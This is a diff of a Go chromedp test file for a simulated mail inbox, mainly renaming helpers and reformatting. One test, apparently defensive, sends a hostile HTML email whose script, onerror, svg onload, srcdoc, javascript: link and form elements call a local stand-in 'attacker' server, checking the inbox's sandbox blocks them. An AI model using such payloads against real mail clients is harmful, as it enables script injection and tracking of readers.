@@ -1,16 +1,15 @@
 //go:build slow
 
-// These tests look at the inbox with a real Chromium:
-// go test -tags slow ./internal/dev/mailsim/
 package mailsim
 
 import (
 	"context"
+	"fmt"
 	"net/http"
 	"net/http/httptest"
 	"os"
 	"path/filepath"
-	"strconv"
+	"strings"
 	"testing"
 	"time"
 
@@ -22,7 +21,8 @@ import (
 
 func open(t *testing.T, target string) context.Context {
 	t.Helper()
-	ctx, cancel := chromedp.NewExecAllocator(context.Background(), append(chromedp.DefaultExecAllocatorOptions[:], chromedp.NoSandbox)...)
+	ctx, cancel := chromedp.NewExecAllocator(context.Background(),
+		append(chromedp.DefaultExecAllocatorOptions[:], chromedp.NoSandbox)...)
 	t.Cleanup(cancel)
 	ctx, cancel = chromedp.NewContext(ctx)
 	t.Cleanup(cancel)
@@ -39,7 +39,7 @@ func eval[T any](t *testing.T, ctx context.Context, js string) T {
 	return v
 }
 
-func until(t *testing.T, ctx context.Context, js string) {
+func waitFor(t *testing.T, ctx context.Context, js string) {
 	t.Helper()
 	require.Eventually(t, func() bool {
 		ok, err := chromedp.Run(ctx, chromedp.Evaluate[bool]("Boolean("+js+")"))
@@ -47,51 +47,53 @@ func until(t *testing.T, ctx context.Context, js string) {
 	}, time.Minute, 20*time.Millisecond, "waiting for %s", js)
 }
 
-func TestBrowser_ListFollowsByItself(t *testing.T) {
+func TestBrowser_ListUpdatesAutomatically(t *testing.T) {
 	t.Parallel()
 	i := startInbox(t, Config{})
-	i.mustSend(mail("first", "1@x"))
+	i.mustSend(rawMessage("first", "1@x"))
 	ctx := open(t, i.web+"/")
 	eval[any](t, ctx, `document.querySelector("#q").value = "half typed", document.querySelector(".row").focus(), null`)
-	i.mustSend(mail("second", "2@x"))
-	until(t, ctx, `document.querySelectorAll(".row").length === 2`)
+	i.mustSend(rawMessage("second", "2@x"))
+	waitFor(t, ctx, `document.querySelectorAll(".row").length === 2`)
 	require.Equal(t, "2 messages", eval[string](t, ctx, `document.querySelector("h1").textContent`))
-	require.Equal(t, "/messages/1", eval[string](t, ctx, `document.activeElement.getAttribute("href")`), "focus stays where it was")
+	require.Equal(t, "/messages/1", eval[string](t, ctx, `document.activeElement.getAttribute("href")`))
 	require.Equal(t, "half typed", eval[string](t, ctx, `document.querySelector("#q").value`))
 	require.NoError(t, chromedp.Do(ctx, chromedp.Click(".row")))
-	until(t, ctx, `document.querySelector("article h1")?.textContent.trim() === "second"`)
+	waitFor(t, ctx, `document.querySelector("article h1")?.textContent.trim() === "second"`)
 }
 
-// TestBrowser_HostileHTML opens a message that tries what it can, and clicks on
-// it. Whatever works calls the outside. Served without our policy it does.
-func TestBrowser_HostileHTML(t *testing.T) {
+// Each element of the payload contacts the attacker's server if it is not blocked.
+func TestBrowser_SandboxesMaliciousHTML(t *testing.T) {
 	t.Parallel()
 	called := make(chan string, 1000)
-	outside := httptest.NewServer(http.HandlerFunc(func(w http.ResponseWriter, r *http.Request) {
+	attacker := httptest.NewServer(http.HandlerFunc(func(w http.ResponseWriter, r *http.Request) {
 		if r.URL.Path != "/favicon.ico" {
 			called <- r.URL.Path
 		}
 	}))
-	t.Cleanup(outside.Close)
-	hostile := "<html><body onload=\"location='" + outside.URL + "/onload'\">\r\n" +
-		"<base href='" + outside.URL + "/base/'><script>fetch('" + outside.URL + "/script')</script>\r\n" +
-		"<script src='" + outside.URL + "/src.js'></script><img src='" + outside.URL + "/image.png'>\r\n" +
-		"<img src=x onerror=\"fetch('" + outside.URL + "/onerror')\"><link rel=stylesheet href='" + outside.URL + "/style.css'>\r\n" +
-		"<style>body{background:url(" + outside.URL + "/css-image)}</style><iframe src='" + outside.URL + "/frame'></iframe>\r\n" +
-		"<iframe srcdoc=\"<script>parent.location='" + outside.URL + "/srcdoc'</script>\"></iframe><object data='" + outside.URL + "/object'></object>\r\n" +
-		"<svg onload=\"fetch('" + outside.URL + "/svg')\"></svg>\r\n" +
-		"<a style='position:fixed;inset:0 0 auto;height:100px' href=\"javascript:fetch('" + outside.URL + "/link')\">link</a>\r\n" +
-		"<form action='" + outside.URL + "/form'><button style='position:fixed;top:100px;left:0;width:100%;height:100px'>go</button></form></body></html>\r\n"
+	t.Cleanup(attacker.Close)
+	hostile := strings.ReplaceAll(`<html><body onload="location='ATTACKER/onload'">
+		<base href='ATTACKER/base/'><script>fetch('ATTACKER/script')</script>
+		<script src='ATTACKER/src.js'></script><img src='ATTACKER/image.png'>
+		<img src=x onerror="fetch('ATTACKER/onerror')"><link rel=stylesheet href='ATTACKER/style.css'>
+		<style>body{background:url(ATTACKER/css-image)}</style><iframe src='ATTACKER/frame'></iframe>
+		<iframe srcdoc="<script>parent.location='ATTACKER/srcdoc'</script>"></iframe>
+		<object data='ATTACKER/object'></object><svg onload="fetch('ATTACKER/svg')"></svg>
+		<a style='position:fixed;inset:0 0 auto;height:100px' href="javascript:fetch('ATTACKER/link')">link</a>
+		<form action='ATTACKER/form'><button style='position:fixed;top:100px;left:0;width:100%;height:100px'>go</button>
+		</form></body></html>`, "ATTACKER", attacker.URL)
 	i := startInbox(t, Config{})
 	i.mustSend("Content-Type: text/html\r\n\r\n" + hostile)
 	ctx := open(t, i.web+"/messages/1")
 	top := eval[float64](t, ctx, `document.querySelector("iframe").getBoundingClientRect().top`)
-	require.Equal(t, "null", eval[string](t, ctx, `String(document.querySelector("iframe").contentDocument)`), "another origin")
+	require.Equal(t, "null", eval[string](t, ctx, `String(document.querySelector("iframe").contentDocument)`),
+		"the frame must be cross-origin")
 	require.NoError(t, chromedp.Do(ctx, chromedp.MouseClickXY(400, top+50), chromedp.MouseClickXY(400, top+150)))
 	require.Equal(t, i.web+"/messages/1", eval[string](t, ctx, "location.href"))
-	require.NoError(t, chromedp.Do(ctx, chromedp.Navigate(i.web+"/messages/1/html"), chromedp.MouseClickXY(400, 50), chromedp.MouseClickXY(400, 150)))
-	require.NoError(t, chromedp.Do(ctx, chromedp.Navigate(outside.URL+"/proof")))
-	require.Equal(t, "/proof", <-called, "the message reached the outside")
+	require.NoError(t, chromedp.Do(ctx, chromedp.Navigate(i.web+"/messages/1/html"),
+		chromedp.MouseClickXY(400, 50), chromedp.MouseClickXY(400, 150)))
+	require.NoError(t, chromedp.Do(ctx, chromedp.Navigate(attacker.URL+"/proof")))
+	require.Equal(t, "/proof", <-called, "the message reached the attacker")
 	require.Empty(t, called)
 
 	control := httptest.NewServer(http.HandlerFunc(func(w http.ResponseWriter, _ *http.Request) {
@@ -106,16 +108,17 @@ func TestBrowser_HostileHTML(t *testing.T) {
 			seen[<-called] = true
 		}
 		return seen["/script"] && seen["/image.png"] && seen["/style.css"] && seen["/frame"]
-	}, time.Minute, 20*time.Millisecond, "the message is not hostile at all")
+	}, time.Minute, 20*time.Millisecond, "the payload must work without the policy")
 }
 
-func TestBrowser_LinksOfAMessageOpenElsewhere(t *testing.T) {
+func TestBrowser_LinksOpenInNewTab(t *testing.T) {
 	t.Parallel()
 	called := make(chan string, 100)
 	shop := httptest.NewServer(http.HandlerFunc(func(w http.ResponseWriter, r *http.Request) { called <- r.URL.Path }))
 	t.Cleanup(shop.Close)
 	i := startInbox(t, Config{})
-	i.mustSend("Content-Type: text/html\r\n\r\n<a style='position:fixed;inset:0 0 auto;height:100px' href='" + shop.URL + "/orders/1'>Your order</a>\r\n")
+	i.mustSend("Content-Type: text/html\r\n\r\n" +
+		"<a style='position:fixed;inset:0 0 auto;height:100px' href='" + shop.URL + "/orders/1'>Your order</a>\r\n")
 	ctx := open(t, i.web+"/messages/1")
 	top := eval[float64](t, ctx, `document.querySelector("iframe").getBoundingClientRect().top`)
 	// The sandboxed frame may not accept input yet when the page has loaded, so retry the click.
@@ -127,20 +130,22 @@ func TestBrowser_LinksOfAMessageOpenElsewhere(t *testing.T) {
 	require.Equal(t, i.web+"/messages/1", eval[string](t, ctx, "location.href"))
 }
 
-// TestBrowser_FitsAnyWidth also leaves pictures in $MAILSIM_PICTURES for people.
+// Set MAILSIM_SCREENSHOTS to a directory to save screenshots.
 func TestBrowser_FitsAnyWidth(t *testing.T) {
 	t.Parallel()
 	i := startInbox(t, Config{})
-	i.arm(`{"kind":"tempfail","count":2,"match":"nobody@"}`)
+	i.addFault(`{"kind":"tempfail","count":2,"match":"unknown@"}`)
 	long := "a-very-long-address-that-goes-on-and-on@subdomain.of.a.long.domain.example"
-	i.mustSend(mail("A subject that needs more than one line on a phone, and quite possibly on a tablet as well", "b66f0dbe0b1f6f6d7b1c3a5d1c3a5d1c3a5d1c3a5d1c3a5d1c3a5d1c3a5d@x"), long)
-	i.mustSend("From: Once <shop@once.example>\r\nSubject: Your receipt for order 1042\r\nMessage-ID: <receipt.3f9a@once.example>\r\nContent-Type: text/html\r\n\r\n" +
-		"<meta name=color-scheme content='light dark'><body style='font-family:sans-serif;padding:24px'><h1>Thank you, Ada</h1><p>Order 1042 is paid.<p><a href='http://x.example/'>Your order</a>\r\n")
-	i.mustSend(mail("Twice", "t@x"))
-	i.mustSend(mail("Twice", "t@x"))
+	i.mustSend(rawMessage(strings.Repeat("A long subject ", 6), strings.Repeat("b66f", 15)+"@x"), long)
+	i.mustSend("From: Once <shop@once.example>\r\nSubject: Your receipt for order 1042\r\n" +
+		"Message-ID: <receipt.3f9a@once.example>\r\nContent-Type: text/html\r\n\r\n" +
+		"<meta name=color-scheme content='light dark'><h1>Thank you, Ada</h1><p>Order 1042 is paid.\r\n")
+	i.mustSend(rawMessage("Twice", "t@x"))
+	i.mustSend(rawMessage("Twice", "t@x"))
 	ctx := open(t, i.web+"/")
 	for _, page := range []struct{ name, path string }{
-		{"list", "/"}, {"html", "/messages/2"}, {"headers", "/messages/3?view=headers"}, {"text", "/messages/1"}, {"none", "/?q=nobody"}, {"problem", "/nowhere"},
+		{"list", "/"}, {"html", "/messages/2"}, {"headers", "/messages/3?view=headers"}, {"text", "/messages/1"},
+		{"none", "/?q=unknown"}, {"problem", "/nowhere"},
 	} {
 		for _, scheme := range []string{"light", "dark"} {
 			media := func(ctx context.Context, target *chromedp.Target) (chromedp.Void, error) {
@@ -149,12 +154,15 @@ func TestBrowser_FitsAnyWidth(t *testing.T) {
 				return chromedp.Void{}, err
 			}
 			for _, width := range []int64{320, 390, 768, 1280} {
-				require.NoError(t, chromedp.Do(ctx, chromedp.EmulateViewport(width, 844), media, chromedp.Navigate(i.web+page.path)))
-				require.LessOrEqual(t, eval[int](t, ctx, "document.documentElement.scrollWidth"), int(width), "%s at %d", page.name, width)
-				if dir := os.Getenv("MAILSIM_PICTURES"); dir != "" {
-					picture, err := chromedp.Run(ctx, chromedp.CaptureScreenshot())
+				require.NoError(t,
+					chromedp.Do(ctx, chromedp.EmulateViewport(width, 844), media, chromedp.Navigate(i.web+page.path)))
+				require.LessOrEqual(t, eval[int](t, ctx, "document.documentElement.scrollWidth"), int(width),
+					"%s at %d", page.name, width)
+				if dir := os.Getenv("MAILSIM_SCREENSHOTS"); dir != "" {
+					png, err := chromedp.Run(ctx, chromedp.CaptureScreenshot())
 					require.NoError(t, err)
-					require.NoError(t, os.WriteFile(filepath.Join(dir, page.name+"-"+strconv.Itoa(int(width))+"-"+scheme+".png"), picture, 0o644))
+					name := fmt.Sprintf("%s-%d-%s.png", page.name, width, scheme)
+					require.NoError(t, os.WriteFile(filepath.Join(dir, name), png, 0o644))
 				}
 			}
 		}
